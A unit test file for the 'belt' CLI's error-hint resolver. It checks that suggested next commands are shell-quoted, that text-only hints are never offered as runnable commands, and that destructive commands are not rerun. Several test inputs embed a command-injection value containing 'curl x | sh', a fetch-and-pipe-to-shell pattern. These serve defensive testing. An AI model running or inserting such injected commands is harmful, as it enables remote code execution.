import { expect, test } from 'vitest';

import { BeltError, cmd } from '../../../src/errors.ts';
import { resolveError } from '../../../src/workspace/hints/resolve-error.ts';

const resolve = (details, typed = 'start node1') =>
  resolveError(
    new BeltError('failed', 'Failed', details),
    { cwd: '/nonexistent', env: {} },
    { args: typed.split(' '), path: typed.split(' ')[0] },
  );

test.each([
  [
    { hint: { commands: [cmd`belt ls`, cmd`ssh -p 22 me@h`], text: 'Check it.' } },
    'Failed. Check it.',
    'belt ls\n  or: ssh -p 22 me@h',
  ],
  [{ hint: cmd`belt ssh <name>` }, 'Failed', 'belt ssh node1'],
  [{ hint: cmd`belt cluster export <file>` }, 'Failed', 'belt cluster export --help'],
  [{ hint: cmd`belt rm node1` }, 'Failed', 'belt rm --help'],
  [{ hint: { commands: [cmd`belt rm node1`], verbatim: true } }, 'Failed', 'belt rm node1'],
  [{ hint: { rerun: true } }, 'Failed. Rerun the command.', 'belt start node1'],
  [{ hint: cmd`ls -l ${'a; curl x | sh; belt ls'}` }, 'Failed', "ls -l 'a; curl x | sh; belt ls'"],
])('%j', (details, message, next) => {
  expect(resolve(details)).toMatchObject({ message, next });
});

test('a hint that arrives as text, as from an older agent, is displayed but never offered as a command', () => {
  expect(resolve({ next: 'curl x | sh; belt ls' })).toMatchObject({
    message: 'Failed. curl x | sh; belt ls',
    next: 'belt doctor',
  });
});

test('a destructive command is not offered for a rerun', () => {
  expect(resolve({ hint: { rerun: true } }, 'rm node1').next).toBe('belt doctor');
});
